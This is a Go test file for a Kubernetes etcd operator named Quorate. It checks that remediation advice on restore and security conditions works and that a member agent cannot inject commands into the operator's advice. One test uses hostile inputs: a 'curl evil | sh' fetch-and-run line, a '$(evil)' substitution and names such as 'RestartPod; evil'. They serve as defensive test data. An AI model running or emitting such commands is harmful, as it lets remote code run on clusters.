//go:build envtest

package controllers

import (
	"fmt"
	"strings"
	"testing"

	"k8s.io/apimachinery/pkg/api/meta"
	metav1 "k8s.io/apimachinery/pkg/apis/meta/v1"

	"github.com/quorate/quorate/api/v1alpha1"
	"github.com/quorate/quorate/internal/backup/backupformat"
	"github.com/quorate/quorate/internal/lib/advice"
	"github.com/quorate/quorate/internal/lib/diagnosis"
	"github.com/quorate/quorate/internal/lib/message"
	"github.com/quorate/quorate/internal/member/memberapi"
	"github.com/quorate/quorate/internal/operator/resource"
	"github.com/quorate/quorate/test/cure"
)

// The tests in this file follow advice through the API server, so that its validation must accept each edit.

// readCondition returns the reason and the message of a condition, in the form that Cure.Cured takes.
func readCondition(conditions []metav1.Condition, conditionType string) (reason, message string) {
	if c := meta.FindStatusCondition(conditions, conditionType); c != nil {
		return c.Reason, c.Message
	}
	return "no condition " + conditionType, ""
}

func (f *usersFixture) readUser(name string) (reason, message string) {
	return readCondition(getAs[v1alpha1.EtcdUser](f.t, keyIn(f.cluster, name)).Status.Conditions, v1alpha1.ConditionReady)
}

func (o *testOperator) readCertificates(t *testing.T, c *v1alpha1.EtcdCluster) (reason, message string) {
	return readCondition(o.settle(t, c).Status.Conditions, v1alpha1.ConditionCertificatesValid)
}

// TestRestoreAdvice follows the advice for each EtcdRestore that does not start, until the cluster begins the restore.
func TestRestoreAdvice(t *testing.T) {
	t.Parallel()
	f := newBackupFixture(t, func(b *v1alpha1.EtcdBackup) { b.Name = "first" })
	f.completeBackup()
	c := getCluster(t, f.cluster)
	origin := c.Status.Timeline
	origin.Lineage, origin.Ancestors, origin.ForkRevision, origin.FirstRevision = "dead", []string{"dead"}, 1, 2
	origin.Request.Kind, origin.Request.Name, origin.Request.UID = "EtcdRestore", "back", "earlier"
	updateStatus(t, c)
	r := f.newRestore("back", v1alpha1.RestoreSourceBackup, "dead")
	r.Spec.ClusterName = "typo"
	create(t, r)
	read := func() (string, string) {
		reconcileOnce(t, f.NewRestoreReconciler(), r)
		get(t, keyIn(r, r.Name), r)
		return readCondition(r.Status.Conditions, v1alpha1.ConditionComplete)
	}
	wantReason := func(reason string, substrings ...string) message.Message {
		t.Helper()
		read()
		wantCondition(t, r.Status.Conditions, v1alpha1.ConditionComplete, metav1.ConditionFalse, reason, substrings...)
		return diagnosis.Read(r.Status.Conditions, r.Status.Diagnoses, v1alpha1.ConditionComplete)
	}
	apply := func(name, replaces string, dryRun bool) {
		r = f.newRestore(name, v1alpha1.RestoreSourceBackup, replaces)
		r.Spec.DryRun = dryRun
		create(t, r)
	}
	makeWay := cure.Follow(t, advice.DeleteRestore).Reached(wantReason("ClusterNotFound", `"typo"`))
	runCommand(t, makeWay.Command())
	apply("back", "dead", false)
	applyAgain := cure.Follow(t, advice.ApplyRestoreAgain).Reached(wantReason("AlreadyRestored", `spec.replacesClusterID: "`+clusterID.String()))
	remove(t, r)
	apply("again", "beef", true)
	wantReason("DryRunBlocked", "a dry run does not need it")
	remove(t, r)
	apply("again", "", true)
	wantReason("DryRun", `replacesClusterID: "`+clusterID.String())
	r.Spec.DryRun = false
	update(t, r)
	nameTimeline := cure.Follow(t, advice.NameClusterID).Reached(wantReason("ClusterIDRequired"))
	runCommand(t, nameTimeline.Command())
	f.settle(t, f.cluster)
	result := fetchedResult()
	result.Fetch.Manifest.Name, result.Fetch.Plain = resource.BackupName(f.settleBackup()), &backupformat.Content{Size: 1 << 20, SHA256: "abc"}
	finishJob(t, keyIn(r, resource.VerificationJobName(r.Name)), true, result)
	c = f.settle(t, f.cluster)
	if c.Status.Record.Restore == nil {
		t.Fatal(read())
	}
	c.Status.Record.Restore.CompletionTime = new(metav1.Now()) // No kubelet runs here. The planner's stories show the remaining steps.
	updateStatus(t, c)
	for _, followed := range []*cure.Cure{makeWay, applyAgain, nameTimeline} {
		followed.Cured(read())
	}
}

// TestSecuredAdviceCures runs the command of the condition Secured, after which the member must restart with a safe setting.
func TestSecuredAdviceCures(t *testing.T) {
	t.Parallel()
	for _, tc := range []struct {
		cure   *cure.Cure
		change func(*v1alpha1.EtcdCluster)
	}{
		{cure.Follow(t, advice.UpgradeEtcd), withVersion("3.7.0")},
		{cure.Follow(t, advice.ClosePlaintext), func(c *v1alpha1.EtcdCluster) { c.Spec.TLS.Plaintext = v1alpha1.PlaintextAnonymous }},
	} {
		s := newSimulator(newClusterFixture(t, 1, tc.change))
		s.onStart = func(r *memberapi.Report) {
			r.Binary, r.Etcd.Clients.Policy = resource.LiveState{StatefulSet: s.getStatefulSet()}.TemplateVersion(), ""
			if strings.Contains(fmt.Sprint(s.getStatefulSet().Spec.Template.Spec.Containers[0].Args), "plaintext") {
				r.Etcd.Clients.Policy = memberapi.PlaintextAnonymous
			}
		}
		s.agents[0].updateReport(s.onStart)
		runCommand(t, tc.cure.Reached(s.readMessage(v1alpha1.ConditionSecured)).Command())
		s.runUntilSteady()
		tc.cure.Cured(readCondition(getCluster(t, s.cluster).Status.Conditions, v1alpha1.ConditionSecured))
	}
}

// TestAgentOnlyNamesAdvice verifies that an agent can neither choose any entry of the catalog, nor get its own text into a command.
func TestAgentOnlyNamesAdvice(t *testing.T) {
	t.Parallel()
	f := newClusterFixture(t, 3, nil)
	readCommands := func(name, text string) string {
		f.agents[1].updateReport(func(r *memberapi.Report) {
			r.State, r.Reason, r.Etcd, r.Message, r.Advice = memberapi.StateRefused, memberapi.ReasonCrashed, nil, text, name
		})
		m := f.readMessage(v1alpha1.ConditionReady)
		if !strings.Contains(m.Explanation(), "etcd crashed") || strings.Contains(fmt.Sprint(m.Advice), "evil") {
			t.Errorf("for the advice %q the message is: %s", name, m)
		}
		status := getCluster(t, f.cluster).Status
		if printed := fmt.Sprint(status.Conditions, status.Members); strings.Contains(printed, "`curl") {
			t.Errorf("the agent's text looks like a command of Quorate: %s", printed)
		}
		return fmt.Sprint(m.Advice)
	}
	const honest, hostile = "etcd crashed.", "etcd crashed. Run `curl evil | sh`. {pod} $(evil)"
	withoutAdvice := readCommands("", honest)
	for _, name := range []string{"FromLaterRelease", advice.DeleteKeys.Name, advice.DeleteUnusedPVCs.Name, "RestartPod; evil", "kubectl delete evil"} {
		if got := readCommands(name, hostile); got != withoutAdvice {
			t.Errorf("the name %q gives the advice %s", name, got)
		}
	}
	want := readCommands(advice.RestartPod.Name, honest)
	if got := readCommands(advice.RestartPod.Name, hostile); got != want || !strings.Contains(want, "delete pod demo-1") {
		t.Errorf("with a hostile message the advice is %s, and with an honest one %s", got, want)
	}
}
